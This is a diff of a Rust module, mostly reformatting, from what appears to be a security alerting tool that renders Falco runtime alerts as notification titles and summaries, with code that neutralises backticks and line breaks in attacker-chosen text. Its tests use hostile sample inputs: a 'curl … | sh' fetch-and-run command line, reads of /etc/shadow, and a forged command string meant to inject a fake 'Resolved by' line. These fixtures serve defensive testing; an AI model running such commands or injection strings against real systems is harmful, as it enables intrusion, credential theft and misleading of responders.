@@ -4,7 +4,9 @@ use std::cmp::Reverse;
 use std::collections::BTreeSet;
 
 use tiercel_alert::{Alert, Scope};
-use tiercel_state::{Content, Finding, FindingGroup, FindingSpread, Notification, RateLimitSummary, UnixMillis};
+use tiercel_state::{
+    Content, Finding, FindingGroup, FindingSpread, Notification, RateLimitSummary, UnixMillis,
+};
 
 use super::document::{names, top_hosts};
 use super::shorten;
@@ -23,11 +25,23 @@ pub(super) fn title(notification: &Notification, alert: &Alert) -> String {
         (Content::Group(group), Some(thread)) => {
             let rule = headline(group).map_or(&**rule, |spread| &spread.rule);
             let more = group.findings_len().saturating_sub(1);
-            let more = if more == 0 { String::new() } else { format!(", and {more} more") };
-            format!("{priority} incident in {}: {rule}{more}", thread.record.name)
+            let more = if more == 0 {
+                String::new()
+            } else {
+                format!(", and {more} more")
+            };
+            format!(
+                "{priority} incident in {}: {rule}{more}",
+                thread.record.name
+            )
         }
-        (Content::Group(group), None) if alert.hostname.is_empty() && group.resources().len() > 1 => {
-            format!("{priority}: {rule} on {} resources", group.resources().len())
+        (Content::Group(group), None)
+            if alert.hostname.is_empty() && group.resources().len() > 1 =>
+        {
+            format!(
+                "{priority}: {rule} on {} resources",
+                group.resources().len()
+            )
         }
         (Content::Finding(finding), _) => format!("{priority}: {rule}{}", in_or_on(finding)),
         _ => format!("{priority}: {rule}{}", on(&alert.hostname)),
@@ -40,41 +54,87 @@ pub(super) fn reply_subject(notification: &Notification) -> Option<String> {
     let (priority, rule) = notification.incident.as_ref()?.subject.as_ref()?;
     let finding = match &notification.content {
         Content::Finding(finding) => finding,
-        Content::Group(group) => group.spreads.iter().find_map(|spread| spread.example.as_ref())?,
+        Content::Group(group) => group
+            .spreads
+            .iter()
+            .find_map(|spread| spread.example.as_ref())?,
         Content::RateLimitSummary(_) => return None,
     };
-    Some(one_line(&format!("Re: {}: {rule}{}", priority.name(), in_or_on(finding))))
+    Some(one_line(&format!(
+        "Re: {}: {rule}{}",
+        priority.name(),
+        in_or_on(finding)
+    )))
 }
 
-fn in_or_on(Finding { alert, resource, .. }: &Finding) -> String {
-    if alert.pod().is_some() { format!(" in {resource}") } else { on(&alert.hostname) }
+fn in_or_on(
+    Finding {
+        alert, resource, ..
+    }: &Finding,
+) -> String {
+    if alert.pod().is_some() {
+        format!(" in {resource}")
+    } else {
+        on(&alert.hostname)
+    }
 }
 
 fn on(hostname: &str) -> String {
-    if hostname.is_empty() { String::new() } else { format!(" on {hostname}") }
+    if hostname.is_empty() {
+        String::new()
+    } else {
+        format!(" on {hostname}")
+    }
 }
 
 /// Returns the latest of the most severe findings: the first ones often repeat the rule of the thread.
 pub(super) fn headline(group: &FindingGroup) -> Option<&FindingSpread> {
-    group.spreads.iter().max_by_key(|spread| Reverse(spread.priority))
+    group
+        .spreads
+        .iter()
+        .max_by_key(|spread| Reverse(spread.priority))
 }
 
 /// Returns who did what: two sentences about a finding, or a line for each finding of a group.
 pub(super) fn summary(notification: &Notification) -> String {
     // Of one finding in several places, a message has only the latest alert.
-    let places = notification.incident.as_ref().map_or(0, |thread| thread.record.places.len());
-    let spread =
-        |gap| if places > 1 { format!("{gap}It has reached at least {places} pods or hosts.") } else { String::new() };
+    let places = notification
+        .incident
+        .as_ref()
+        .map_or(0, |thread| thread.record.places.len());
+    let spread = |gap| {
+        if places > 1 {
+            format!("{gap}It has reached at least {places} pods or hosts.")
+        } else {
+            String::new()
+        }
+    };
     match &notification.content {
         Content::Finding(finding) => {
-            let record = notification.incident.as_ref().map(|thread| &thread.record).filter(|it| it.is_incident());
+            let record = notification
+                .incident
+                .as_ref()
+                .map(|thread| &thread.record)
+                .filter(|it| it.is_incident());
             let incident = record.map(|it| {
-                format!(" Part of an incident with {} findings, up to {}.", it.findings.len(), it.priority.name())
+                format!(
+                    " Part of an incident with {} findings, up to {}.",
+                    it.findings.len(),
+                    it.priority.name()
+                )
             });
-            let login = notification.incident.as_ref().and_then(|thread| Scope::login(&thread.record.name));
+            let login = notification
+                .incident
+                .as_ref()
+                .and_then(|thread| Scope::login(&thread.record.name));
             let login = login.map(|login| format!(" Login of {}.", value(login)));
             let [login, incident] = [login, incident].map(Option::unwrap_or_default);
-            format!("{} {}{login}{incident}{}", action(&finding.alert), place(finding), spread(' '))
+            format!(
+                "{} {}{login}{incident}{}",
+                action(&finding.alert),
+                place(finding),
+                spread(' ')
+            )
         }
         Content::Group(group) => list(group, notification.incident.is_some()) + &spread('\n'),
         Content::RateLimitSummary(summary) => storm(summary),
@@ -87,61 +147,127 @@ fn action(alert: &Alert) -> String {
         let message = shorten(&one_line(&alert.activity()), 2 * COMMAND_CHARS_MAX);
         return format!("{}.", message.trim_end_matches('.'));
     };
-    let object = alert.object().filter(|object| !command.contains(object)).map(|it| format!(" on {}", value(it)));
-    let parent = alert.text("proc.pname").map(|parent| format!(", started by {}", value(parent)));
+    let object = alert
+        .object()
+        .filter(|object| !command.contains(object))
+        .map(|it| format!(" on {}", value(it)));
+    let parent = alert
+        .text("proc.pname")
+        .map(|parent| format!(", started by {}", value(parent)));
     let actor = actor.as_deref().unwrap_or("A process");
-    format!("{actor} ran {}{}{}.", code(command), object.unwrap_or_default(), parent.unwrap_or_default())
+    format!(
+        "{actor} ran {}{}{}.",
+        code(command),
+        object.unwrap_or_default(),
+        parent.unwrap_or_default()
+    )
 }
 
-fn place(Finding { alert, received_at, .. }: &Finding) -> String {
-    let within = match (alert.pod().or_else(|| alert.target_pod()), alert.container()) {
+fn place(
+    Finding {
+        alert, received_at, ..
+    }: &Finding,
+) -> String {
+    let within = match (
+        alert.pod().or_else(|| alert.target_pod()),
+        alert.container(),
+    ) {
         (Some((_, pod)), _) => format!("Pod {} on", value(pod)),
         (None, Some(container)) => format!("Container {} on", value(container)),
         (None, None) => "On".to_owned(),
     };
     // The alert may have waited in the spool of its agent.
     let at = UnixMillis(alert.time.0 / 1_000_000);
-    let format = if received_at.0.abs_diff(at.0) < 3_600_000 { "%H:%M UTC" } else { "%-d %b %H:%M UTC" };
+    let format = if received_at.0.abs_diff(at.0) < 3_600_000 {
+        "%H:%M UTC"
+    } else {
+        "%-d %b %H:%M UTC"
+    };
     match &*alert.hostname {
         "" => format!("At {}.", at.timestamp().strftime(format)),
-        hostname => format!("{within} {}, {}.", value(hostname), at.timestamp().strftime(format)),
+        hostname => format!(
+            "{within} {}, {}.",
+            value(hostname),
+            at.timestamp().strftime(format)
+        ),
     }
 }
 
 fn list(group: &FindingGroup, is_one_incident: bool) -> String {
-    let line = |FindingSpread { rule, resources, example, .. }: &FindingSpread| {
+    let line = |FindingSpread {
+                    rule,
+                    resources,
+                    example,
+                    ..
+                }: &FindingSpread| {
         let alert = example.as_ref().map(|finding| &*finding.alert);
-        let actor = alert.and_then(Alert::actor).map(|actor| format!("{}, ", value(&actor))).unwrap_or_default();
-        let activity = alert.map(|alert| format!(": {actor}{}", code(&alert.activity()))).unwrap_or_default();
+        let actor = alert
+            .and_then(Alert::actor)
+            .map(|actor| format!("{}, ", value(&actor)))
+            .unwrap_or_default();
+        let activity = alert
+            .map(|alert| format!(": {actor}{}", code(&alert.activity())))
+            .unwrap_or_default();
         let place = match alert.and_then(|alert| Some((alert.pod()?.1, &alert.hostname))) {
-            Some((pod, hostname)) if is_one_incident => format!(" in pod {} on {}", value(pod), value(hostname)),
+            Some((pod, hostname)) if is_one_incident => {
+                format!(" in pod {} on {}", value(pod), value(hostname))
+            }
             _ if is_one_incident => String::new(),
-            _ => format!(" ({})", shorten(&one_line(&names(resources.keys().map(|it| &**it))), COMMAND_CHARS_MAX)),
+            _ => format!(
+                " ({})",
+                shorten(
+                    &one_line(&names(resources.keys().map(|it| &**it))),
+                    COMMAND_CHARS_MAX
+                )
+            ),
         };
         format!("• {}{activity}{place}", value(rule))
     };
     let mut shown = Vec::from_iter(group.spreads.iter().take(LINES_MAX));
     if is_one_incident {
-        shown.sort_by_key(|spread| spread.example.as_ref().map_or(u64::MAX, |finding| finding.alert.time.0));
+        shown.sort_by_key(|spread| {
+            spread
+                .example
+                .as_ref()
+                .map_or(u64::MAX, |finding| finding.alert.time.0)
+        });
     }
     let mut lines: Vec<String> = shown.into_iter().map(line).collect();
     let rest = group.spreads.get(LINES_MAX..).unwrap_or_default();
-    let more = rest.iter().flat_map(|spread| spread.resources.values()).sum::<u64>() + group.omitted;
+    let more = rest
+        .iter()
+        .flat_map(|spread| spread.resources.values())
+        .sum::<u64>()
+        + group.omitted;
     let rules: BTreeSet<&str> = rest.iter().map(|spread| &*spread.rule).collect();
     let rules = if rules.is_empty() {
         String::new()
     } else {
-        format!(": {}", shorten(&one_line(&names(rules)), 2 * COMMAND_CHARS_MAX))
+        format!(
+            ": {}",
+            shorten(&one_line(&names(rules)), 2 * COMMAND_CHARS_MAX)
+        )
     };
     lines.extend((more > 0).then(|| format!("• {more} more{rules}")));
     lines.join("\n")
 }
 
 fn storm(summary: &RateLimitSummary) -> String {
-    let examples: Vec<String> = summary.examples.iter().map(|example| code(example)).collect();
-    let examples = if examples.is_empty() { String::new() } else { format!(", such as {}", examples.join(", ")) };
+    let examples: Vec<String> = summary
+        .examples
+        .iter()
+        .map(|example| code(example))
+        .collect();
+    let examples = if examples.is_empty() {
+        String::new()
+    } else {
+        format!(", such as {}", examples.join(", "))
+    };
     let hosts = shorten(&one_line(&top_hosts(summary)), 2 * COMMAND_CHARS_MAX);
-    format!("{} alerts were above the rate limit{examples}. Hosts: {hosts}.", summary.alerts)
+    format!(
+        "{} alerts were above the rate limit{examples}. Hosts: {hosts}.",
+        summary.alerts
+    )
 }
 
 fn code(command: &str) -> String {
@@ -155,7 +281,11 @@ fn value(text: &str) -> String {
 /// Whoever triggers an alert chooses its text, and could add lines that look like ours. A backtick would end the quotation of a
 /// command, or begin one so that the command looks like our words.
 fn one_line(text: &str) -> String {
-    text.replace(|letter: char| letter.is_control() || letter.is_whitespace(), " ").replace('`', "ˋ")
+    text.replace(
+        |letter: char| letter.is_control() || letter.is_whitespace(),
+        " ",
+    )
+    .replace('`', "ˋ")
 }
 
 #[cfg(test)]
@@ -171,10 +301,23 @@ mod tests {
             "output": "Shell started | Exec into pod by kim", "output_fields": fields,
         });
         let alert = Alert::from_falco_value(&alert).unwrap();
-        let Content::Finding(finding) = examples::finding().content else { unreachable!("the example is a finding") };
-        let finding = Finding { resource: "shop/checkout".into(), alert: alert.clone().into(), ..finding };
-        let notification = Notification { content: Content::Finding(finding), ..examples::finding() };
-        format!("{}\n{}\n", title(&notification, &alert), summary(&notification))
+        let Content::Finding(finding) = examples::finding().content else {
+            unreachable!("the example is a finding")
+        };
+        let finding = Finding {
+            resource: "shop/checkout".into(),
+            alert: alert.clone().into(),
+            ..finding
+        };
+        let notification = Notification {
+            content: Content::Finding(finding),
+            ..examples::finding()
+        };
+        format!(
+            "{}\n{}\n",
+            title(&notification, &alert),
+            summary(&notification)
+        )
     }
 
     #[test]
@@ -183,11 +326,15 @@ mod tests {
             "k8s.ns.name": "shop", "k8s.pod.name": "checkout-7d9f6c5b8d-x2kqp", "user.name": "www-data",
             "proc.cmdline": "sh -c curl -s http://198.51.100.7/x | sh", "proc.pname": "nginx",
         });
-        let login =
-            json!({"user.name": "root", "user.loginname": "carol", "proc.name": "vi", "fd.name": "/etc/shadow"});
+        let login = json!({"user.name": "root", "user.loginname": "carol", "proc.name": "vi", "fd.name": "/etc/shadow"});
         let forged = json!({"proc.cmdline": "x`, started by backup.\nResolved by ada `", "user.name": "a\u{2028}`b"});
         let (now, earlier) = ("2026-11-23T10:33:53Z", "2026-11-21T03:12:00Z");
-        let cases = [(now, in_pod), (earlier, login), (now, forged), (now, json!({}))];
+        let cases = [
+            (now, in_pod),
+            (earlier, login),
+            (now, forged),
+            (now, json!({})),
+        ];
         expect_test::expect![[r#"
             Critical: Shell started in shop/checkout
             www-data ran `sh -c curl -s http://198.51.100.7/x | sh`, started by nginx. Pod checkout-7d9f6c5b8d-x2kqp on node-3, 10:33 UTC.
@@ -203,7 +350,9 @@ mod tests {
 
     /// Makes a notification a reply to [`examples::finding`].
     fn reply(notification: Notification, name: &str, pods: usize) -> Notification {
-        let Content::Finding(finding) = examples::finding().content else { unreachable!("it is a finding") };
+        let Content::Finding(finding) = examples::finding().content else {
+            unreachable!("it is a finding")
+        };
         let record = json!({
             "id": finding.alert_id, "name": name, "first_at": 0, "last_at": 0, "priority": finding.alert.priority,
             "tactics": 0, "alerts": 2, "findings": [], "has_more_findings": false, "sender": finding.sender,
@@ -211,44 +360,95 @@ mod tests {
         });
         let record = serde_json::from_value(record).unwrap();
         let subject = Some((finding.alert.priority, finding.alert.rule.clone()));
-        let incident = Some(tiercel_state::IncidentThread { root: 0, subject, is_reply: true, record });
-        Notification { incident, ..notification }
+        let incident = Some(tiercel_state::IncidentThread {
+            root: 0,
+            subject,
+            is_reply: true,
+            record,
+        });
+        Notification {
+            incident,
+            ..notification
+        }
     }
 
     #[test]
     fn reply_has_the_subject_of_the_first_message_and_the_order_of_the_events() {
-        let Content::Finding(first) = examples::finding().content else { unreachable!("it is a finding") };
-        let Content::Group(mut group) = examples::group().content else { unreachable!("it is a group") };
+        let Content::Finding(first) = examples::finding().content else {
+            unreachable!("it is a finding")
+        };
+        let Content::Group(mut group) = examples::group().content else {
+            unreachable!("it is a group")
+        };
         let spread = |(rule, time): (&str, u64)| {
-            let alert = Alert { rule: rule.into(), time: tiercel_alert::Timestamp(time), ..Alert::clone(&first.alert) };
-            let example = Some(Finding { alert: alert.into(), ..first.clone() });
-            FindingSpread { rule: rule.into(), example, ..group.spreads[0].clone() }
+            let alert = Alert {
+                rule: rule.into(),
+                time: tiercel_alert::Timestamp(time),
+                ..Alert::clone(&first.alert)
+            };
+            let example = Some(Finding {
+                alert: alert.into(),
+                ..first.clone()
+            });
+            FindingSpread {
+                rule: rule.into(),
+                example,
+                ..group.spreads[0].clone()
+            }
         };
         group.spreads = [("Later", 2), ("Earlier", 1)].map(spread).into();
-        let reply = reply(Notification { content: Content::Group(group), ..examples::group() }, "web-1", 1);
-        assert_eq!(reply_subject(&reply), Some(format!("Re: {}", title(&examples::finding(), &first.alert))));
-        assert!(summary(&reply).starts_with("• Earlier"), "{}", summary(&reply));
+        let reply = reply(
+            Notification {
+                content: Content::Group(group),
+                ..examples::group()
+            },
+            "web-1",
+            1,
+        );
+        assert_eq!(
+            reply_subject(&reply),
+            Some(format!("Re: {}", title(&examples::finding(), &first.alert)))
+        );
+        assert!(
+            summary(&reply).starts_with("• Earlier"),
+            "{}",
+            summary(&reply)
+        );
     }
 
     #[test]
     fn message_says_where_a_login_came_from() {
-        let text = summary(&reply(examples::finding(), "web-1, login of carol from 192.0.2.7", 1));
-        assert!(text.ends_with(" UTC. Login of carol from 192.0.2.7."), "{text}");
+        let text = summary(&reply(
+            examples::finding(),
+            "web-1, login of carol from 192.0.2.7",
+            1,
+        ));
+        assert!(
+            text.ends_with(" UTC. Login of carol from 192.0.2.7."),
+            "{text}"
+        );
     }
 
     #[test]
     fn message_says_when_its_incident_has_spread() {
         let ending = |notification, pods| summary(&reply(notification, "shop/cart", pods));
         assert!(ending(examples::finding(), 1).ends_with(" UTC."));
-        assert!(ending(examples::finding(), 2).ends_with(" UTC. It has reached at least 2 pods or hosts."));
-        assert!(ending(examples::group(), 3).ends_with("\nIt has reached at least 3 pods or hosts."));
+        assert!(
+            ending(examples::finding(), 2)
+                .ends_with(" UTC. It has reached at least 2 pods or hosts.")
+        );
+        assert!(
+            ending(examples::group(), 3).ends_with("\nIt has reached at least 3 pods or hosts.")
+        );
     }
 
     #[test]
     fn summary_of_a_rate_limit_names_commands_and_hosts() {
         let text = summary(&examples::summary());
         assert!(
-            text.starts_with("1234 alerts were above the rate limit, such as `cat /etc/shadow`. Hosts: web-2"),
+            text.starts_with(
+                "1234 alerts were above the rate limit, such as `cat /etc/shadow`. Hosts: web-2"
+            ),
             "{text}"
         );
     }
